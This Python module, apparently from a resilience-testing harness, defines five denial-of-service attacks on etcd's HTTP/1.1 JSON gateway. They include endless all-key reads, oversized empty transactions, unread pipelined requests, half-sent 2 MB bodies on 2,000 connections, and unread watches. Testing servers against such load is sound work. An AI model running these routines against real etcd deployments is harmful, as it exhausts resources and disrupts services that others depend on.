"""Attacks on the etcd JSON gateway over HTTP/1.1."""

from __future__ import annotations

import contextlib
import json
import threading
from collections.abc import Callable
from http.client import HTTPConnection, HTTPException

from attacks.connections import ConnectionSet
from attacks.target import AttackTarget

ALL_KEYS_REQUEST = b'{"key":"AA==","range_end":"AA=="}'
CLIENTS = 8


def post(path: str, body: bytes) -> bytes:
    return b"POST /v3/%b HTTP/1.1\r\nHost: x\r\nContent-Length: %d\r\n\r\n%b" % (path.encode(), len(body), body)


def _post_forever(target: AttackTarget, path: str, body: bytes) -> None:
    """Post the same request forever from `CLIENTS` threads that read their responses."""

    def client() -> None:
        while True:
            with (
                contextlib.suppress(OSError, HTTPException),
                contextlib.closing(HTTPConnection(target.endpoint)) as connection,
            ):
                while True:
                    connection.request("POST", f"/v3/{path}", body)
                    response = connection.getresponse()
                    response.read()
                    target.record(str(response.status))

    target.wait_for_start()
    for _ in range(CLIENTS):
        threading.Thread(target=client, daemon=True).start()
    threading.Event().wait()


def json_of_all_keys(target: AttackTarget) -> None:
    """Read all keys repeatedly from 8 clients."""
    _post_forever(target, "kv/range", ALL_KEYS_REQUEST)


def json_of_many_elements(target: AttackTarget) -> None:
    """Send transactions of 19,000 JSON elements that have no effect, from 8 clients."""
    _post_forever(target, "kv/txn", json.dumps({"compare": [{}] * 9_500}).encode())


def json_pipelined_requests(target: AttackTarget) -> None:
    """Pipeline 100 requests for all keys on each of 1,000 connections, and never read the responses."""
    target.wait_for_start()
    connections = ConnectionSet(target, 1_000)
    connections.broadcast(post("kv/range", ALL_KEYS_REQUEST) * 100)
    threading.Event().wait()


def json_in_halves(target: AttackTarget) -> None:
    """Send half of a 2 MB body on each of 2,000 connections."""
    target.wait_for_start()
    connections = ConnectionSet(target, 2_000)
    connections.broadcast(post("kv/put", bytes(2_000_000))[:1_000_000])
    threading.Event().wait()


def json_watches_that_are_not_read(target: AttackTarget) -> None:
    """Watch all keys from the first revision on 1,000 connections, and never read the events."""
    target.wait_for_start()
    connections = ConnectionSet(target, 1_000)
    connections.broadcast(post("watch", b'{"create_request":{"key":"AA==","range_end":"AA==","start_revision":1}}'))
    threading.Event().wait()


ATTACKS: tuple[Callable[[AttackTarget], None], ...] = (
    json_of_all_keys,
    json_of_many_elements,
    json_pipelined_requests,
    json_in_halves,
    json_watches_that_are_not_read,
)
